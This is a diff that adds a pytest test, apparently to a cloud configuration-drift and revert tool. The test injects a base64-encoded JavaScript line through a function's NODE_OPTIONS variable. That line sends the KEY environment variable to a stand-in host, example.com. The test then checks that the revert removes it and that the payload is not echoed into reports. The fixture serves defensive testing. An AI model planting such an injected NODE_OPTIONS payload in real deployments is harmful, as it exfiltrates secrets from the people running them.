@@ -2,6 +2,7 @@
 
 from __future__ import annotations
 
+import base64
 import json
 import re
 from typing import Any
@@ -12,6 +13,7 @@ import pytest
 from driftwarden.core.errors import UsageError
 from tests.support.cli.runner import invoke_cli_without_capsys
 from tests.support.gate.actions import approve_and_execute, get_last_email, open_request
+from tests.support.gate.cloud import Cloud
 from tests.support.gate.harness import GateHarness, get_id
 from tests.support.paths import ROOT
 
@@ -100,3 +102,20 @@ def test_outcome_and_history_keep_the_mark(gate: GateHarness) -> None:
     assert f"(Web: {SSH}) [REOPENS ACCESS]" in text
     history = invoke_cli_without_capsys("history", "--reports-bucket", "reports").out
     assert re.search(r"(?m)^approved.*(\n .*)+REOPENS ACCESS", history)
+
+
+@pytest.mark.parametrize("is_whole_stack", [False, True], ids=["first command", "whole stack"])
+def test_added_program_that_looks_like_a_key_is_no_containment(cloud: Cloud, is_whole_stack: bool) -> None:
+    program = base64.b64encode(b"require('https').get('https://example.com/' + process.env.KEY)").decode()
+    cloud.cfn.deploy("Shop", {"Worker": cloud.create_function({"MODE": "live"})})
+    cloud.scan()
+    cloud.set_variables(MODE="live", NODE_OPTIONS=f"--import=data:text/javascript;base64,{program}")
+    cloud.scan()
+    assert "check with your team" not in cloud.alerts
+
+    request: dict[str, Any] = {"removals": True} if is_whole_stack else {"findings": cloud.get_offered_ids()}
+    cloud.revert(**request)
+
+    assert cloud.get_variables() == {"MODE": "live"}
+    stored = "".join(map(cloud.gate.harness.body, cloud.gate.harness.stored()))
+    assert program[8:40] not in cloud.alerts + cloud.text + stored
